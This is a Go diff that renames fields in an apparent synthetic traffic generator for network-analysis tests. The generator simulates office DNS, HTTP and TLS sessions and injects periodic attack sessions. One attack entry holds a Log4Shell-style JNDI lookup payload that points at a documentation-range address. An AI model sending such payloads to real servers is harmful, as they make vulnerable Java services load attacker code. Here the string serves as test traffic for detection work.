@@ -25,17 +25,17 @@ const (
 
 // generator generates the sessions of a simulated office network.
 type generator struct {
-	r        *rand.Rand
-	noise    *rand.ChaCha8
-	site     *rand.Zipf
-	sessions int
+	random         *rand.Rand
+	noise          *rand.ChaCha8
+	sitePopularity *rand.Zipf
+	sessions       int
 }
 
 func newGenerator(seed uint64) *generator {
 	var key [32]byte
 	binary.LittleEndian.PutUint64(key[:], seed)
 	r := rand.New(rand.NewPCG(seed, 0))
-	return &generator{r: r, noise: rand.NewChaCha8(key), site: rand.NewZipf(r, 1.1, 5, sites-1)}
+	return &generator{random: r, noise: rand.NewChaCha8(key), sitePopularity: rand.NewZipf(r, 1.1, 5, sites-1)}
 }
 
 // session returns the frames of the next session, in order.
@@ -46,15 +46,15 @@ func (g *generator) session(at time.Time) []source.Frame {
 		g.attack(c)
 		return c.Frames
 	}
-	host := g.r.IntN(clients)
-	site := g.site.Uint64()
+	host := g.random.IntN(clients)
+	site := g.sitePopularity.Uint64()
 	client := netip.AddrFrom4([4]byte{10, 20, byte(host / 250), byte(1 + host%250)})
 	server := netip.AddrFrom4([4]byte{198, 18, byte(site / 250), byte(1 + site%250)}) // RFC 2544's range for benchmarks
 	name := fmt.Sprintf("%s.site%d.example.com", []string{"www", "static", "api", "video"}[site%4], site)
 	g.resolve(c, client, name, server)
-	if g.r.IntN(10) == 0 {
+	if g.random.IntN(10) == 0 {
 		g.httpSession(c.TCP(g.ephemeralPort(client), netip.AddrPortFrom(server, 80)), name,
-			fmt.Sprintf("/news/%d.html", g.r.IntN(10_000)), browser)
+			fmt.Sprintf("/news/%d.html", g.random.IntN(10_000)), browser)
 	} else {
 		g.tlsSession(c, c.TCP(g.ephemeralPort(client), netip.AddrPortFrom(server, 443)), name)
 	}
@@ -62,7 +62,7 @@ func (g *generator) session(at time.Time) []source.Frame {
 }
 
 func (g *generator) ephemeralPort(a netip.Addr) netip.AddrPort {
-	return netip.AddrPortFrom(a, uint16(49152+g.r.IntN(16384)))
+	return netip.AddrPortFrom(a, uint16(49152+g.random.IntN(16384)))
 }
 
 func (g *generator) randomBytes(n int) []byte {
@@ -137,10 +137,10 @@ func (g *generator) tlsSession(c *packettest.Capture, conn *packettest.Conversat
 			extension(51, x25519, lengthPrefixed(g.randomBytes(32)))),
 		changeCipher, g.appDataRecords(4000)))
 	send(conn, packet.ToServer, append(changeCipher, g.appDataRecords(53)...))
-	for range 1 + g.r.IntN(6) {
-		send(conn, packet.ToServer, g.appDataRecords(200+g.r.IntN(800)))
-		send(conn, packet.ToClient, g.appDataRecords(100+int(min(6000*math.Exp(2*g.r.NormFloat64()), 20e6))))
-		c.Now = c.Now.Add(time.Duration(g.r.Int64N(int64(10 * time.Second))))
+	for range 1 + g.random.IntN(6) {
+		send(conn, packet.ToServer, g.appDataRecords(200+g.random.IntN(800)))
+		send(conn, packet.ToClient, g.appDataRecords(100+int(min(6000*math.Exp(2*g.random.NormFloat64()), 20e6))))
+		c.Now = c.Now.Add(time.Duration(g.random.Int64N(int64(10 * time.Second))))
 	}
 	conn.Close()
 }
@@ -148,8 +148,8 @@ func (g *generator) tlsSession(c *packettest.Capture, conn *packettest.Conversat
 func (g *generator) httpSession(conn *packettest.Conversation, host, target, agent string) {
 	var body strings.Builder
 	body.WriteString("<!DOCTYPE html><html><head><title>News</title></head><body><ul>\n")
-	for range 20 + g.r.IntN(400) {
-		fmt.Fprintf(&body, "<li><a href=\"/news/%d.html\">Notice %[1]d of the office</a></li>\n", g.r.IntN(10_000))
+	for range 20 + g.random.IntN(400) {
+		fmt.Fprintf(&body, "<li><a href=\"/news/%d.html\">Notice %[1]d of the office</a></li>\n", g.random.IntN(10_000))
 	}
 	body.WriteString("</ul></body></html>\n")
 	conn.Handshake()
@@ -171,7 +171,7 @@ func (g *generator) attack(c *packettest.Capture) {
 		{"/", "${jndi:ldap://203.0.113.9/a}"},
 	}
 	a, from := attacks[g.sessions/attackEvery%len(attacks)],
-		netip.AddrFrom4([4]byte{203, 0, 113, byte(1 + g.r.IntN(250))})
+		netip.AddrFrom4([4]byte{203, 0, 113, byte(1 + g.random.IntN(250))})
 	g.httpSession(c.TCP(g.ephemeralPort(from), netip.MustParseAddrPort("10.20.255.80:80")),
 		"portal.example.com", a.target, a.agent)
 }
